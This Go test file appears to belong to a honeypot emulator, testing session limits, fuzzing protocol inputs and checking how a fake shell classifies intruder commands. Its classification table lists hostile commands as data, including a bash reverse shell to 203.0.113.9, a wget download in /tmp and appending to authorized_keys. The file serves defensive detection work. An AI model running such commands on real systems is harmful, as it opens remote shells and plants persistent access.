package emulator

import (
	"io"
	"net"
	"strings"
	"testing"
	"unicode/utf8"
)

// monologue is a visitor who does not listen.
type monologue struct {
	net.Conn
	said io.Reader
}

func (m monologue) Read(b []byte) (int, error) { return m.said.Read(b) }
func (monologue) Write(b []byte) (int, error)  { return len(b), nil }
func (monologue) Close() error                 { return nil }

func TestAnEndlessVisitorIsLeft(t *testing.T) {
	for _, service := range Services() {
		said := strings.NewReader(strings.Repeat("A", 2*sessionBytesMax))
		if Serve(monologue{said: said}, Role{Service: service}, func(Line) {}); said.Len() == 0 {
			t.Errorf("%s reads on", service)
		}
	}
}

func TestTheShellTellsLookingFromReachingOut(t *testing.T) {
	for line, want := range map[string]Action{
		"ls -la ~/.ssh /etc/ssh ": Command, "which curl wget": Command, "echo key >> .ssh/authorized_keys": Exploit,
		"cd /tmp && /usr/bin/wget x": Bridge, "bash -i >& /dev/tcp/203.0.113.9/80": Bridge,
	} {
		var got Action
		if (&shell{session: &session{emit: func(l Line) { got = l.Action }}}).run(line); got != want {
			t.Errorf("%s is %s, want %s", line, got, want)
		}
	}
}

func FuzzPlay(f *testing.F) {
	zeros := func(n int) string { return strings.Repeat("\x00", n) }
	f.Add("SSH-2.0-x\r\n")
	f.Add("POST /login HTTP/1.1\r\nContent-Length: 10\r\n\r\npassword=1")
	f.Add("*2\r\n$4\r\nauth\r\n$1\r\n\x1b\r\n*9999999999\r\n$-1\r\n")
	f.Add("\x21\x00\x00\x01" + zeros(33) + "\x05\x00\x00\x00\x03show")
	f.Add("\x00\x00\x00\x0a\xffSMBSMB 2.\x00\x00\x00\x80\xfeSMB" + zeros(8) + "\x01" + zeros(51) + ntlmSignature +
		"\x03" + strings.Repeat("\xff", 55))
	f.Fuzz(func(t *testing.T, said string) {
		tell := func(l Line) {
			if text := l.Text + l.Answer; !utf8.ValidString(text) || strings.ContainsAny(text, "\x00\x1b\r") ||
				len(text) > 1300 {
				t.Errorf("it tells %q", text)
			}
		}
		for _, service := range Services() {
			Serve(monologue{said: strings.NewReader(said)}, Role{Service: service, Host: "h"}, tell)
		}
		(&shell{session: &session{emit: tell}}).run(said)
	})
}
